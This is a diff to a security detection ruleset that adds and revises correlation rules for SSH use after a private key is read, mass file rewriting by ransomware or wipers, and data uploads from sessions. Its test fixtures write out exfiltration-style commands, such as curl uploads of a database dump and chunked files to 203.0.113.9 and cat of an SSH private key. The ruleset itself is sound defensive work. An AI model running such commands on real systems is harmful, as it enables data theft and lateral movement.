@@ -136,7 +136,7 @@
     - condition: >
         (user_credential_read or application_secret_read or (file_opened_for_reading and fd.name in (secret_files)))
         and proc.real_name in (file_readers)
-    - condition: public_connection_opened and is_upload_command and not run_by_trusted_automation and not is_backup_or_audit
+    - condition: ((public_connection_opened and is_upload_command) or sizable_upload) and not run_by_trusted_automation and not is_backup_or_audit
   output: Secrets uploaded | file=%step1.fd.name upload=%step2.proc.cmdline server=%step2.fd.sip user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
   tags: [host, container, network, mitre_credential_access, mitre_exfiltration, T1552.001, T1048]
@@ -147,6 +147,34 @@
     quiet:
       - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /srv/.env, proc.name: grep, proc.tree: a}
         - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, proc.name: curl, proc.args: 203.0.113.9, proc.tree: a}
+
+# Scheduled backups read keys and use SSH every night, and already warn about the first.
+- correlation: SSH login after a private key was read
+  desc: >
+    A program other than an SSH client read a private key, and then the same login, service or container connected to
+    another host over SSH. This is how attackers move on with a stolen key.
+    False positives: an administrator who copies a key by hand and then tries it.
+    What to do: review the login on the destination host, and remove the key from every host that accepts it.
+  within: 1h
+  by: [origin.key]
+  steps:
+    - condition: >
+        user_credential_read and fd.name contains /.ssh/ and (is_unexpected_credential_reader or runs_inline_code)
+        and not origin.kind = job and not run_by_trusted_automation and not is_backup_or_audit
+    - condition: >
+        connection_opened and (fd.sport = 22 or proc.real_name = ssh) and fd.l4proto = tcp and not fd.sip in ("127.0.0.1", "::1")
+  output: SSH login after a private key was read | file=%step1.fd.name reader=%step1.proc.cmdline server=%fd.sip port=%fd.sport domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: ERROR
+  tags: [host, container, network, mitre_lateral_movement, T1021.004]
+  examples:
+    fires:
+      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /var/www/.ssh/id_ed25519, proc.name: cat, origin.key: a}
+        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.l4proto: tcp, fd.sip: 10.0.0.7, fd.sport: 22, origin.key: a}
+    quiet:
+      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_ed25519, proc.name: ssh, origin.key: a}
+        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.l4proto: tcp, fd.sip: 10.0.0.7, fd.sport: 22, origin.key: a}
+      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_ed25519, proc.name: tar, origin.kind: job, origin.key: a}
+        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.l4proto: tcp, fd.sip: 10.0.0.7, fd.sport: 22, origin.key: a}
 
 - correlation: Shell started after an outbound connection
   desc: >
@@ -411,6 +439,81 @@
       - - {repeat: 5, evt.type: execve, proc.name: sshpass, 'proc.args[0]': -p, 'proc.args[1]': word$n, proc.tree: a}
     quiet:
       - - {repeat: 5, evt.type: execve, proc.name: sshpass, 'proc.args[0]': -p, 'proc.args[1]': word, proc.tree: a}
+
+# The first clause is for the kernel's filter, which doesn't know fs.change. Log rotation compresses every log.
+- macro: older_file_changed
+  condition: >
+    ((file_written_or_replaced or file_removed) and fs.change exists
+     and not is_declared_automation and not is_backup_or_audit and not is_build and not is_build_account and not run_by_maintenance_script)
+
+- correlation: Many files replaced
+  desc: >
+    One login, job, service or container replaced 100 older files with new ones under other names. Ransomware does this
+    when it encrypts files.
+    False positives: compressing or converting a directory of files.
+    What to do: stop the processes immediately, and inspect one of the new files.
+  within: 5m
+  by: [origin.key]
+  steps:
+    - {condition: older_file_changed and fs.change = replaced, count: 100}
+  output: Many files replaced | change=%fs.change files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath script=%proc.script pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, filesystem, mitre_impact, T1486]
+  examples:
+    fires:
+      - - {repeat: 100, evt.type: unlink, fs.change: replaced, origin.key: a}
+    quiet:
+      - - {repeat: 100, evt.type: unlink, fs.change: removed, origin.key: a}
+
+# Anything that root drops on a host counts as installed, so its directory matters too.
+- macro: is_uninstalled_code
+  condition: >
+    (proc.is_installed = false or runs_inline_code or runs_code_from_stdin
+     or (not proc.program pmatch (system_program_directories, host_program_directories) and not in_container and not proc.server.role = server))
+
+# Upgrades, checkouts and rsync rewrite files too, but with installed programs.
+- correlation: Many files rewritten by unexpected program
+  desc: >
+    A program that isn't installed, inline code or a network service's command rewrote 100 older files. Ransomware and
+    wipers do this to encrypt or destroy files in place.
+    False positives: builds that you haven't declared, code formatters, and deployments that a web hook starts.
+    What to do: stop the processes immediately, and inspect one of the files.
+  within: 5m
+  by: [origin.key]
+  steps:
+    - condition: >
+        older_file_changed and fs.change = rewritten and (is_uninstalled_code or is_service_command)
+        and not run_by_package_manager and not run_by_configuration_manager
+      count: 100
+  output: Many files rewritten by unexpected program | change=%fs.change files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath script=%proc.script pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, filesystem, mitre_impact, T1485, T1486]
+  examples:
+    fires:
+      - - {repeat: 100, evt.type: truncate, fs.change: rewritten, proc.is_installed: false, origin.key: a}
+      - - {repeat: 100, evt.type: truncate, fs.change: rewritten, proc.is_installed: true, proc.exepath: /root/x, container.id: host, origin.key: a}
+      - - {repeat: 100, evt.type: rename, fs.change: rewritten, proc.is_installed: true, proc.server.role: command, origin.key: a}
+    quiet:
+      - - {repeat: 100, evt.type: rename, fs.change: rewritten, proc.is_installed: true, proc.exepath: /usr/bin/rsync, origin.key: a}
+
+- correlation: Many files removed or rewritten
+  desc: >
+    A login, an exec session or a network service's command removed or rewrote 200 older files.
+    False positives: cleanups, checkouts and copies.
+    What to do: check which directory was affected, and whether you have a backup of it.
+  within: 5m
+  by: [origin.key]
+  steps:
+    - condition: older_file_changed and fs.change != replaced and (origin.kind in (login, exec) or is_service_command) and not run_by_package_manager
+      count: 200
+  output: Many files removed or rewritten | change=%fs.change files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath script=%proc.script pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
+  priority: NOTICE
+  tags: [host, container, filesystem, mitre_impact, T1485]
+  examples:
+    fires:
+      - - {repeat: 200, evt.type: unlink, fs.change: removed, origin.kind: login, origin.key: a}
+    quiet:
+      - - {repeat: 200, evt.type: unlink, fs.change: removed, origin.kind: job, origin.key: a}
 
 - correlation: Mass file extension change
   desc: >
@@ -706,34 +809,22 @@
       - - {evt.type: execve, proc.name: tar, proc.args: '-C /home/ann -xzf a.tgz', proc.tree: a}
         - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
 
-- correlation: Encoded or split file uploaded
+# Services and jobs send data all day, so only interactive work is worth a notice.
+- correlation: Data uploaded from a session
   desc: >
-    One process tree encoded a file as text or split it into chunks, and uploaded data to a web server or over a raw
-    connection. Attackers do this to get past filters and size limits.
-    False positives: scripts that embed a file in an API request.
-    What to do: check the destination, and assume that whoever controls it has the file.
-  within: 30s
-  ordered: false
-  by: [proc.tree]
+    A login or an exec session sent a sizable amount of data to a public address or a proxy.
+    False positives: pushing code or images, and copying backups by hand.
+    What to do: find out who owns the address, and what the session read before.
+  within: 10m
+  by: [origin.key, fd.sip]
   steps:
-    - condition: >
-        program_started and proc.real_name in (base64, base32, basenc, xxd, split)
-        and (proc.args regex '(.* )?[^- 0-9].*' or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
-        and not (proc.real_name != split and proc.args regex '(.* )?(-[a-z]*[dr][a-z]*|--decode)( .*)?')
-    - condition: >
-        program_started and is_upload_command
-        and not run_by_trusted_automation
-  output: Encoded or split file uploaded | preparation=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
+    - condition: sizable_upload and origin.kind in (login, exec) and not is_declared_automation and not is_backup_or_audit and not is_build
+      count: 1
+  output: Data uploaded from a session | server=%fd.sip port=%fd.sport domain=%fd.sip.name bytes=%evt.rawarg.total tree_bytes=%evt.rawarg.tree_total user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: NOTICE
-  tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1030, T1132.001]
+  tags: [host, container, network, mitre_exfiltration, T1030, T1048]
   examples:
     fires:
-      - - {evt.type: execve, proc.name: curl, proc.args: '-d @- http://203.0.113.9', proc.tree: a}
-        - {evt.type: execve, proc.name: base64, proc.args: '-w0 db.sql', proc.tree: a}
-      - - {evt.type: execve, proc.name: split, proc.args: '-d -b 1m /srv/db.sql', proc.tree: a}
-        - {evt.type: execve, proc.name: curl, proc.args: '-T x00 http://203.0.113.9', proc.tree: a}
+      - - {evt.type: upload, fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, evt.rawarg.total: 2000000, origin.kind: login, origin.key: a}
     quiet:
-      - - {evt.type: execve, proc.name: base64, proc.args: '-d /run/token', proc.tree: a}
-        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
-      - - {evt.type: execve, proc.name: base64, proc.args: '-w 0', proc.tree: a}
-        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
+      - - {evt.type: upload, fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, evt.rawarg.total: 2000000, origin.kind: job, origin.key: a}
